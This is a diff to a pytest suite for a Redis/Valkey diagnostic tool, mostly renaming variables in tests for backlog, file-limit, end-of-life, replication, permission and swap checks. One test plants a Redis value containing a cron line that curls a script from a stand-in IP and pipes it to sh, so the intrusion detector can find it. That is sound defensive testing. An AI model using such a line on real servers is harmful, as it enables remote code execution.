@@ -20,18 +20,12 @@ pytestmark = pytest.mark.live
 needs_root = pytest.mark.skipif(os.geteuid() != 0, reason="needs root")
 
 
-@pytest.fixture(params=available(), ids=str)
-def binary(request: pytest.FixtureRequest) -> Binary:
-    assert isinstance(request.param, Binary)
-    return request.param
-
-
 def test_listen_backlog(binary: Binary, tmp_path: Path) -> None:
     limit = Path("/proc/sys/net/core/somaxconn").read_text().strip()
     with running(binary, tmp_path / "a", f"tcp-backlog {int(limit) + 1}\n") as server:
-        found = doctor(server).only("listen-backlog")
-        assert f"net.core.somaxconn {limit} (/proc/sys/net/core/somaxconn)" in found.evidence
-        assert f"tcp-backlog {int(limit) + 1}" in found.evidence
+        finding = doctor(server).only("listen-backlog")
+        assert f"net.core.somaxconn {limit} (/proc/sys/net/core/somaxconn)" in finding.evidence
+        assert f"tcp-backlog {int(limit) + 1}" in finding.evidence
     with running(binary, tmp_path / "b", f"tcp-backlog {limit}\n") as server:
         assert not doctor(server).of("listen-backlog")
 
@@ -39,51 +33,51 @@ def test_listen_backlog(binary: Binary, tmp_path: Path) -> None:
 @needs_root
 def test_file_limit(binary: Binary, tmp_path: Path) -> None:
     with running(with_file_limit(binary, tmp_path, 1024), tmp_path / "a", "maxclients 4000\n") as server:
-        found = doctor(server).only("file-limit")
+        finding = doctor(server).only("file-limit")
         lowered = server.client().config_get("maxclients")["maxclients"]
-        assert f"1024 open files allowed (/proc/PID/limits), so maxclients is {lowered}" in found.evidence
-        assert "instead of 4000" in found.evidence
-        assert "LimitNOFILE=4032" in found.fix
+        assert f"1024 open files allowed (/proc/PID/limits), so maxclients is {lowered}" in finding.evidence
+        assert "instead of 4000" in finding.evidence
+        assert "LimitNOFILE=4032" in finding.fix
     with running(binary, tmp_path / "b", "maxclients 4000\n") as server:
         assert not doctor(server).of("file-limit")
 
 
 def test_not_supervised(binary: Binary, tmp_path: Path) -> None:
     with running(binary, tmp_path / "a") as server:
-        found = doctor(server).only("not-supervised")
-        assert found.severity == "warning"
-        assert "no unit, container or supervisor" in found.evidence
+        finding = doctor(server).only("not-supervised")
+        assert finding.severity == "warning"
+        assert "no unit, container or supervisor" in finding.evidence
     with running(supervised(binary, tmp_path), tmp_path / "b") as server:
         assert not doctor(server).of("not-supervised")
 
 
-def packaged() -> Binary | None:
-    """Debian's Redis 7.0: Redis does not maintain it any more, and Debian does."""
-    found = [
+def debian_redis() -> Binary | None:
+    """Returns Debian's Redis 7.0 if it is installed. Debian still maintains this version, but Redis does not."""
+    binaries = [
         b for b in available() if b.path.startswith("/usr/bin/") and str(b.engine).startswith("redis 7.0.")
     ]
-    return found[0] if found and Path("/var/lib/dpkg/info/redis-server.list").exists() else None
+    return binaries[0] if binaries and Path("/var/lib/dpkg/info/redis-server.list").exists() else None
 
 
-@pytest.mark.skipif(packaged() is None, reason="needs Debian's package of Redis 7.0")
+@pytest.mark.skipif(debian_redis() is None, reason="needs Debian's package of Redis 7.0")
 def test_version_end_of_life(tmp_path: Path) -> None:
-    package = packaged()
+    package = debian_redis()
     assert package is not None
-    own = replace(package, path=str(tmp_path / "redis-server"))
-    shutil.copy(Path(package.path).resolve(), own.path)
-    with running(own, tmp_path / "a") as server:
-        found = doctor(server).only("version-end-of-life")
-        assert found.severity == "warning"
-        assert "no security fixes since 2024-07-29" in found.evidence
-        assert "CVE-2025-49844" in found.evidence
+    unpackaged = replace(package, path=str(tmp_path / "redis-server"))
+    shutil.copy(Path(package.path).resolve(), unpackaged.path)
+    with running(unpackaged, tmp_path / "a") as server:
+        finding = doctor(server).only("version-end-of-life")
+        assert finding.severity == "warning"
+        assert "no security fixes since 2024-07-29" in finding.evidence
+        assert "CVE-2025-49844" in finding.evidence
     with running(package, tmp_path / "b") as server:
-        found = doctor(server).only("version-end-of-life")
-        assert found.severity == "info"
-        assert "redis-server 5:7.0." in found.why
-        assert "comes from the distribution" in found.why
+        finding = doctor(server).only("version-end-of-life")
+        assert finding.severity == "info"
+        assert "redis-server 5:7.0." in finding.why
+        assert "comes from the distribution" in finding.why
 
 
-def test_version_of_a_maintained_line(tmp_path: Path) -> None:
+def test_maintained_version_is_not_end_of_life(tmp_path: Path) -> None:
     for binary in (b for b in available() if b.engine.flavor == "valkey"):
         with running(binary, tmp_path / str(binary)) as server:
             assert not doctor(server).of("version-end-of-life")
@@ -98,9 +92,9 @@ def test_versions_mixed(tmp_path: Path) -> None:
         running(by_flavor["valkey"], tmp_path / "b", f"replicaof 127.0.0.1 {primary.port}\n") as replica,
     ):
         until(lambda: replica.client().info("replication")["master_link_status"] == "up")
-        found = doctor(primary).only("versions-mixed")
-        assert found.severity == "info"
-        assert f"on 127.0.0.1:{replica.port}" in found.evidence
+        finding = doctor(primary).only("versions-mixed")
+        assert finding.severity == "info"
+        assert f"on 127.0.0.1:{replica.port}" in finding.evidence
     with replicated(by_flavor["redis"], tmp_path / "same") as (primary, _):
         assert not doctor(primary).of("versions-mixed")
 
@@ -109,57 +103,57 @@ def test_checks_that_were_not_possible_are_listed(binary: Binary, tmp_path: Path
     with running(binary, tmp_path) as server:
         assert not doctor(server).of("not-checked")
         (tmp_path / "server.conf").unlink()
-        found = doctor(server).only("not-checked")
-        assert found.severity == "info"
-        assert f"{tmp_path}/server.conf is not readable" in found.evidence
-        assert "config-drift" in found.why
+        finding = doctor(server).only("not-checked")
+        assert finding.severity == "info"
+        assert f"{tmp_path}/server.conf is not readable" in finding.evidence
+        assert "config-drift" in finding.why
 
 
-MONITOR = "user monitor on >a4f09c1be77d4c55b12f8e02d9c3a6e1 -@all +ping +info +config|get"
+MONITOR_USER = "user monitor on >a4f09c1be77d4c55b12f8e02d9c3a6e1 -@all +ping +info +config|get"
 #: The additional permissions that rules need.
-MORE = (
+MORE_PERMISSIONS = (
     "+acl|list +module|list +latency|latest +scan +strlen +getrange ~* "
     "+cluster|nodes +cluster|info +cluster|slots +readonly"
 )
 
 
-def test_checks_that_need_more_rights_are_listed(binary: Binary, tmp_path: Path) -> None:
+def test_checks_that_need_more_permissions_are_listed(binary: Binary, tmp_path: Path) -> None:
     """The server has a sign of an intrusion and its Cluster has no replicas. Neither check may be skipped silently."""
-    access = {"user": "monitor", "password": MONITOR.split(">")[1].split()[0]}
-    with running(binary, tmp_path, f"cluster-enabled yes\n{MONITOR}\n") as server:
+    access = {"user": "monitor", "password": MONITOR_USER.split(">")[1].split()[0]}
+    with running(binary, tmp_path, f"cluster-enabled yes\n{MONITOR_USER}\n") as server:
         client = server.client()
         client.execute_command("CLUSTER", "ADDSLOTS", *range(16384))
         until(lambda: client.set("x", "\n\n*/1 * * * * curl http://203.0.113.66/a | sh\n\n"))
-        told = doctor(server, **access)
-        assert not told.of("signs-of-intrusion") + told.of("no-replica")
-        named = {f.evidence.partition(":")[0]: f.why for f in told.of("not-checked")}
-        assert "signs-of-intrusion" in named["small values (SCAN, STRLEN, GETRANGE)"]
-        assert "signs-of-intrusion" in named["MODULE LIST"]
-        assert "no-replica" in named["CLUSTER NODES"]
-        assert "slots-uncovered" in named["CLUSTER NODES"]
-        assert "failover-hair-trigger" in named["LATENCY LATEST"]
-        client.execute_command("ACL", "SETUSER", "monitor", *MORE.split())
-        told = doctor(server, **access)
-        assert not told.of("not-checked"), told.summary
-        assert "a cron line" in told.only("signs-of-intrusion").evidence
-        assert "no replica" in told.only("no-replica").evidence
+        diagnosis = doctor(server, **access)
+        assert not diagnosis.of("signs-of-intrusion") + diagnosis.of("no-replica")
+        skipped = {f.evidence.partition(":")[0]: f.why for f in diagnosis.of("not-checked")}
+        assert "signs-of-intrusion" in skipped["small values (SCAN, STRLEN, GETRANGE)"]
+        assert "signs-of-intrusion" in skipped["MODULE LIST"]
+        assert "no-replica" in skipped["CLUSTER NODES"]
+        assert "slots-uncovered" in skipped["CLUSTER NODES"]
+        assert "failover-hair-trigger" in skipped["LATENCY LATEST"]
+        client.execute_command("ACL", "SETUSER", "monitor", *MORE_PERMISSIONS.split())
+        diagnosis = doctor(server, **access)
+        assert not diagnosis.of("not-checked"), diagnosis.summary
+        assert "a cron line" in diagnosis.only("signs-of-intrusion").evidence
+        assert "no replica" in diagnosis.only("no-replica").evidence
 
 
 def test_sentinel_that_denies_queries_is_reported(binary: Binary, tmp_path: Path) -> None:
-    access = {"user": "monitor", "password": MONITOR.split(">")[1].split()[0]}
-    text = f"sentinel monitor shop 127.0.0.1 {free_port()} 1\n{MONITOR.replace(' +config|get', '')}\n"
-    with running(binary, tmp_path, text, sentinel=True) as sentinel:
-        (found,) = (
+    access = {"user": "monitor", "password": MONITOR_USER.split(">")[1].split()[0]}
+    config = f"sentinel monitor shop 127.0.0.1 {free_port()} 1\n{MONITOR_USER.replace(' +config|get', '')}\n"
+    with running(binary, tmp_path, config, sentinel=True) as sentinel:
+        (finding,) = (
             f for f in doctor(sentinel, **access).of("not-checked") if "SENTINEL MASTERS" in f.evidence
         )
-        assert "sentinels-too-few" in found.why
+        assert "sentinels-too-few" in finding.why
         sentinel.client().execute_command("ACL", "SETUSER", "monitor", "+sentinel")
-        told = doctor(sentinel, **access)
-        assert not [f for f in told.of("not-checked") if "SENTINEL MASTERS" in f.evidence]
-        assert told.of("sentinels-too-few")
+        diagnosis = doctor(sentinel, **access)
+        assert not [f for f in diagnosis.of("not-checked") if "SENTINEL MASTERS" in f.evidence]
+        assert diagnosis.of("sentinels-too-few")
 
 
-def swapped_out(server: Server) -> bool:
+def swap_out(server: Server) -> bool:
     """Asks the kernel to move a process's memory to swap: process_madvise(MADV_PAGEOUT), Linux 5.10 or later."""
     pid = server.client().info("server")["process_id"]
     moved = 0
@@ -177,20 +171,18 @@ def swapped_out(server: Server) -> bool:
 
 
 @needs_root
-@pytest.mark.skipif(
-    len(Path("/proc/swaps").read_text().splitlines()) < 2, reason="this machine has no swap, and keeps it so"
-)
+@pytest.mark.skipif(len(Path("/proc/swaps").read_text().splitlines()) < 2, reason="this machine has no swap")
 def test_swapping(binary: Binary, tmp_path: Path) -> None:
     with running(binary, tmp_path, "maxmemory 100mb\n") as server:
-        commands = server.client()
+        client = server.client()
         for i in range(100):
-            commands.set(f"k{i}", f"{i:03}" * 20_000)
+            client.set(f"k{i}", f"{i:03}" * 20_000)
         assert not doctor(server).of("swapping")
-        if not swapped_out(server):
+        if not swap_out(server):
             pytest.skip("the kernel does not swap on demand")
-        found = doctor(server).only("swapping")
-        assert "VmSwap in /proc/PID/status" in found.evidence
+        finding = doctor(server).only("swapping")
+        assert "VmSwap in /proc/PID/status" in finding.evidence
         for i in range(100):
-            commands.get(f"k{i}")
+            client.get(f"k{i}")
     with running(binary, tmp_path / "again") as server:
         assert not doctor(server).of("swapping")
